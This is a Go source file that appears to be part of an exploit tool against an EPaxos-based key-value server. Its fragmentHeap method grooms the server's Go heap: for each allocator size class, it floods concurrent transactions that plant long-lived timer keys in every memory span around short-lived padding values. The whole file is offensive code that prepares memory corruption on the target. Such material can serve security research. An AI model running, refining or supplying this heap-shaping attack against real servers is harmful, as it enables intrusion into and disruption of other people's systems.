package process

import (
	"fmt"
	"strings"
	"sync"
	"sync/atomic"
	"time"

	"github.com/epaxos/epaxos/internal/wire"
)

// sizeClass is a size class of Go's allocator.
type sizeClass struct{ bytesMin, bytesMax, spanBytes int }

var sizeClasses = []sizeClass{
	{177, 192, 8192}, {193, 208, 8192}, {209, 224, 8192}, {225, 240, 8192}, {241, 256, 8192},
	{257, 288, 8192}, {289, 320, 8192}, {321, 352, 8192}, {353, 384, 8192}, {1281, 1408, 16384},
	{1537, 1792, 16384}, {2689, 3072, 24576}, {3201, 3456, 24576}, {2049, 2304, 16384}, {705, 768, 8192},
	{641, 704, 8192}, {577, 640, 8192}, {513, 576, 8192}, {769, 896, 8192}, {481, 512, 8192},
}

// fragmentHeap tries to leave the key of one timer in each span of a size class, and then moves on to the next class.
// The rest of each span holds values, which the journal keeps for a moment.
func (a *attacker) fragmentHeap(string) {
	const classBytes, txnBytes = 14 << 20, 2 << 20
	var conns []*rawConn
	for _, addr := range a.profile.Endpoints {
		conns = append(conns, orExit(dialRaw(&a.profile, addr, attackerIP)), orExit(dialRaw(&a.profile, addr, attackerIP)))
	}
	var keyCount atomic.Int64
	for _, class := range sizeClasses {
		perSpan := class.spanBytes / class.bytesMax
		spansPerTxn := min(txnBytes/class.spanBytes, 4000/perSpan)
		var txnsLeft atomic.Int64
		txnsLeft.Store(int64(classBytes / class.spanBytes / spansPerTxn))
		var running sync.WaitGroup
		for i, c := range conns {
			running.Go(func() {
				for txnsLeft.Add(-1) >= 0 {
					op := wire.Op{Kind: wire.OpTxn}
					for range spansPerTxn {
						timer := put(fmt.Sprintf("a/%08d", keyCount.Add(1))+strings.Repeat("x", class.bytesMin-10), 0)
						timer.Expiry.TTLMillis = uint64(time.Hour.Milliseconds())
						op.Then = append(op.Then, timer)
						for range perSpan - 3 {
							op.Then = append(op.Then, put(fmt.Sprint("a/f", i), class.bytesMin-8))
						}
					}
					a.exchange(c, []wire.ClientRequest{command(op)})
				}
			})
		}
		running.Wait()
	}
	time.Sleep(time.Hour)
}
